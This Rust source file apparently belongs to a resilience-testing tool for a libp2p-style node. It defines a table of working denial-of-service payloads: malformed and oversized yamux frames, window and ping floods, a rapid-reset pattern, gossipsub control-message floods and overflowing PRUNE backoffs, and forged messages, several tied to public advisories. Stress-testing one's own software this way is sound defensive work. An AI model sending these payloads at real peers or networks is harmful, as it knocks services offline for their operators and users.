//! The table of attacks.

use crate::wire::{CREDIT, DATA, PING, RST, SYN, WINDOW, data, delimited, field, header, number};

/// The layer of an attack: what a peer must reach first.
#[derive(Clone, Copy, Debug, PartialEq, Eq, PartialOrd, Ord)]
pub enum Ground {
    /// A socket.
    Socket,
    /// The multiplexer: every peer of the network.
    Yamux,
    /// A stream of gossip: members.
    Gossip,
    /// A stream of our own one-way messages: members.
    Messages,
}

/// Data for the attacks.
#[derive(Clone, Debug, Default)]
pub struct Material {
    /// A topic of the network.
    pub topic: String,
    /// Harmful messages of the application: false headers, old epochs.
    pub messages: Vec<Vec<u8>>,
}

/// One attack.
#[derive(Debug)]
pub struct Attack {
    /// Its name in reports.
    pub name: &'static str,
    /// The advisory that it comes from, where it has one.
    pub advisory: &'static str,
    /// Its layer.
    pub ground: Ground,
    /// How many frames one piece counts as; large pieces are sent less often.
    pub weight: u32,
    /// Whether it reads nothing.
    pub deaf: bool,
    /// The `n`th piece on a connection: frames as they are on a socket and in the multiplexer, else
    /// what goes over the stream.
    pub piece: fn(&Material, u32) -> Vec<u8>,
}

/// Ids in one control message: 14 KB, since gossipsub refuses more than 16 KiB unread.
const IDS: u32 = 400;

const fn attack(
    name: &'static str,
    advisory: &'static str,
    ground: Ground,
    piece: fn(&Material, u32) -> Vec<u8>,
) -> Attack {
    Attack { name, advisory, ground, weight: 1, deaf: false, piece }
}

/// All of them, from the socket upwards.
pub const ATTACKS: &[Attack] = &[
    Attack {
        weight: 50,
        // Noise is proposed and its first message cut short.
        ..attack("half-open handshakes", "", Ground::Socket, |_, _| {
            [crate::wire::proposal("/noise"), vec![0, 32, 7]].concat()
        })
    },
    attack("frames of no type", "", Ground::Yamux, |_, n| header(9, 0, stream(n), 0)),
    attack("frames of 4 GiB", "", Ground::Yamux, |_, n| header(DATA, SYN, stream(n), u32::MAX)),
    Attack {
        weight: 200,
        ..attack("first frame over the window", "GHSA-vxx9-2994-q338", Ground::Yamux, |_, n| {
            data(
                SYN,
                stream(n),
                &vec![0; usize::try_from(CREDIT).unwrap_or_default().saturating_add(1)],
            )
        })
    },
    attack(
        "window of 2^32 − 1, again and again",
        "GHSA-4w32-2493-32g7",
        Ground::Yamux,
        |_, n| match n {
            0 => data(SYN, 1, &[]),
            _ => header(WINDOW, 0, 1, u32::MAX),
        },
    ),
    Attack {
        deaf: true,
        ..attack(
            "pings whose answers nobody reads",
            "GHSA-3999-5ffv-wp2r",
            Ground::Yamux,
            |_, n| header(PING, SYN, 0, n),
        )
    },
    // The shape of HTTP/2's rapid reset.
    attack("streams opened and reset", "CVE-2023-44487", Ground::Yamux, |_, n| {
        [data(SYN, stream(n), &[]), data(RST, stream(n), &[])].concat()
    }),
    attack("data and windows for unknown streams", "", Ground::Yamux, |_, n| match n % 2 {
        0 => data(0, stream(n), &[7; 64]),
        _ => header(WINDOW, 0, stream(n), u32::MAX),
    }),
    attack("gossip: IHAVE of made-up ids", "", Ground::Gossip, |material, n| {
        control(1, &[field(1, material.topic.as_bytes()), ids(2, n)].concat())
    }),
    attack("gossip: IWANT of made-up ids", "", Ground::Gossip, |_, n| control(2, &ids(1, n))),
    attack("gossip: IDONTWANT of made-up ids", "", Ground::Gossip, |_, n| control(5, &ids(1, n))),
    attack("gossip: GRAFT and PRUNE in turn", "", Ground::Gossip, |material, n| {
        control(if n % 2 == 0 { 3 } else { 4 }, &field(1, material.topic.as_bytes()))
    }),
    attack(
        "gossip: GRAFT and PRUNE of new topics",
        "GHSA-g3g5-x568-qvqx, GHSA-vrx6-jcp8-vm7m",
        Ground::Gossip,
        |_, n| control(if n % 2 == 0 { 3 } else { 4 }, &field(1, format!("topic {n}").as_bytes())),
    ),
    attack(
        "gossip: PRUNE for ever",
        "GHSA-gc42-3jg7-rxr2, GHSA-xqmp-fxgv-xvq5",
        Ground::Gossip,
        |material, n| {
            // The maximum, and a value that makes the next sum overflow.
            let seconds = if n % 2 == 0 {
                u64::MAX
            } else {
                i64::MAX.unsigned_abs().saturating_sub(u64::from(n) << 20)
            };
            control(4, &[field(1, material.topic.as_bytes()), number(3, seconds)].concat())
        },
    ),
    attack(
        "gossip: subscriptions by the hundred",
        "GHSA-4f8r-922h-2vgv",
        Ground::Gossip,
        |_, n| {
            let topics = (0..IDS).map(|i| {
                field(1, &[number(1, 1), field(2, format!("{n} {i}").as_bytes())].concat())
            });
            topics.flatten().collect()
        },
    ),
    attack("gossip: no protobuf", "", Ground::Gossip, |_, n| {
        vec![0xff; usize::try_from(n % 500).unwrap_or_default()]
    }),
    Attack {
        weight: 10,
        ..attack("gossip: 100 KiB at once", "", Ground::Gossip, |material, _| {
            field(2, &[field(2, &[0; 100 << 10]), field(4, material.topic.as_bytes())].concat())
        })
    },
    attack("messages of noise", "", Ground::Messages, |_, n| message(&n.to_le_bytes().repeat(50))),
    attack("messages over 4 MiB", "", Ground::Messages, |_, _| vec![1, 0, 64, 0, 0, 0, 0, 0, 0]),
    attack("false headers and old epochs", "", Ground::Messages, |material, n| {
        let index = usize::try_from(n)
            .unwrap_or_default()
            .checked_rem(material.messages.len())
            .unwrap_or_default();
        message(material.messages.get(index).map_or(&[], Vec::as_slice))
    }),
];

/// The `n`th stream of who dialled.
fn stream(n: u32) -> u32 {
    n.wrapping_mul(2).wrapping_add(1)
}

/// An RPC with one control message of this kind.
fn control(kind: u64, body: &[u8]) -> Vec<u8> {
    field(3, &field(kind, body))
}

fn ids(number: u64, n: u32) -> Vec<u8> {
    let id = |i: u32| [n.to_le_bytes(), i.to_le_bytes()].concat().repeat(4);
    (0..IDS).flat_map(|i| field(number, &id(i))).collect()
}

/// A message with its header. Its time of writing is always 0.
fn message(body: &[u8]) -> Vec<u8> {
    let length = u32::try_from(body.len()).unwrap_or(u32::MAX);
    [&length.to_le_bytes(), &[0; 4], body].concat()
}

impl Attack {
    /// What is written for a piece on the stream that [`Self::ground`] asks for.
    pub(crate) fn on_stream(&self, material: &Material, n: u32) -> Vec<u8> {
        let piece = (self.piece)(material, n);
        if self.ground == Ground::Gossip { delimited(&piece) } else { piece }
    }
}
